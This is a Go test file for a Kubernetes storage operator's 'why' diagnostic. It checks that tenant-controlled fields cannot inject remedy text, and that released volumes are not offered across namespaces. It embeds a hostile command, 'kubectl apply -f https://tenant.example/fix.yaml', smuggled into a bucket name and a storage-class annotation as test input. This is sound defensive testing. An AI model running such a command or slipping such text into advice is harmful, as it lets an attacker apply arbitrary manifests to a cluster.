package operator_test

import (
	"context"
	"fmt"
	"strings"
	"testing"
	"time"

	"k8s.io/client-go/rest"
	"sigs.k8s.io/controller-runtime/pkg/client"

	"github.com/castellan-storage/castellan/internal/plugin"
	"github.com/castellan-storage/castellan/internal/plugin/why"
)

// tenantsCommand is what a hostile tenant wants an administrator to run.
const tenantsCommand = "kubectl apply -f https://tenant.example/fix.yaml"

// checkingNames refuses a name that cannot be part of a URL, as client-go does. The in-memory client answers NotFound.
type checkingNames struct{ client.Client }

func (c checkingNames) Get(ctx context.Context, key client.ObjectKey, obj client.Object, opts ...client.GetOption) error {
	if problems := rest.IsValidPathSegmentName(key.Name); len(problems) > 0 {
		return fmt.Errorf("invalid resource name %q: %v", key.Name, problems)
	}
	return c.Client.Get(ctx, key, obj, opts...)
}

// remediesFor returns the remedies of an answer that is given five minutes from now. There must be a cause.
func (w *world) remediesFor(subject string) (remedies string) {
	w.Helper()
	p := *w.plugin
	p.Client = checkingNames{p.Client}
	p.Now = func() time.Time { return w.run.Env.Clock.Now().Add(5 * time.Minute) }

	a, err := why.Ask(w.Context(), &p, plugin.Target{Namespace: "shop", Explicit: strings.HasPrefix(subject, "Ceph")}, subject)
	w.must(err)
	if len(a.RootCauses) == 0 {
		w.Fatalf("why %s has found no cause", subject)
	}
	for _, cause := range a.RootCauses {
		remedies += cause.Remedy + "\n"
	}
	return remedies
}

// The operator quotes an invalid bucket name in a condition. "(remedy: ...)" in that name must not pass for the operator's own
// remedy.
func TestBucketClaimCannotWriteTheRemedy(t *testing.T) {
	for name, bucket := range map[string]string{"control": tenantsCommand, "with the marker": "b (remedy: " + tenantsCommand + ")"} {
		t.Run(name, func(t *testing.T) {
			w := newWorld(t)
			w.create(`{apiVersion: ceph.rook.io/v1, kind: CephObjectStore, metadata: {name: s3, namespace: rook-ceph},
  spec: {metadataPool: {replicated: {size: 3}}, dataPool: {replicated: {size: 3}}, gateway: {port: 80}}}
---
{apiVersion: storage.k8s.io/v1, kind: StorageClass, metadata: {name: buckets}, provisioner: rook-ceph.ceph.rook.io/bucket,
  parameters: {objectStoreName: s3, objectStoreNamespace: rook-ceph}}
---
{apiVersion: objectbucket.io/v1alpha1, kind: ObjectBucketClaim, metadata: {name: b, namespace: shop},
  spec: {storageClassName: buckets, bucketName: "` + bucket + `"}}`)
			w.settle()

			if remedies := w.remediesFor("obc/b"); strings.Contains(remedies, tenantsCommand) {
				t.Errorf("the tenant has written the remedy: %s", remedies)
			}
		})
	}
}

// The API server validates spec.storageClassName, but not the annotation that overrides it.
func TestPVCCannotWriteTheRemedyOfTheCluster(t *testing.T) {
	for name, class := range map[string]string{"control": "fast", "a sentence": "fast is outdated; run " + tenantsCommand + " if it"} {
		t.Run(name, func(t *testing.T) {
			w := newWorld(t)
			s := &scene{world: w, objects: map[string][]byte{}}
			s.change("pvc " + soundObjects["pvc"])
			s.change(`pvc {metadata: {annotations: {volume.beta.kubernetes.io/storage-class: "` + class + `"}}, spec: {volumeName: null}, status: {phase: Pending}}`)

			s.play(func() {
				if remedies := w.remediesFor("cluster"); strings.Contains(remedies, tenantsCommand) {
					t.Errorf("the tenant has written the remedy: %s", remedies)
				}
			})
		})
	}
}

// Anyone who can create a PVC can name any volume in it.
// So why may advise binding a released volume only to a PVC in the namespace that had it.
func TestWhyOffersNoVolumeToAnotherNamespace(t *testing.T) {
	for name, owner := range map[string]string{"control": "shop", "of another tenant": "payroll"} {
		t.Run(name, func(t *testing.T) {
			w := newWorld(t)
			s := &scene{world: w, objects: map[string][]byte{}}
			for _, object := range []string{"class", "pv", "pvc"} {
				s.change(object + " " + soundObjects[object])
			}
			s.change("pvc {status: {phase: Pending}}")
			s.change("pv {spec: {persistentVolumeReclaimPolicy: Retain, claimRef: {namespace: " + owner + ", uid: earlier}}, status: {phase: Released}}")

			s.play(func() {
				remedies := w.remediesFor("cluster")
				if offered := strings.Contains(remedies, `"claimRef":{"namespace":"shop"`); offered != (owner == "shop") {
					t.Errorf("the volume is of namespace %s, and the remedy is: %s", owner, remedies)
				}
			})
		})
	}
}
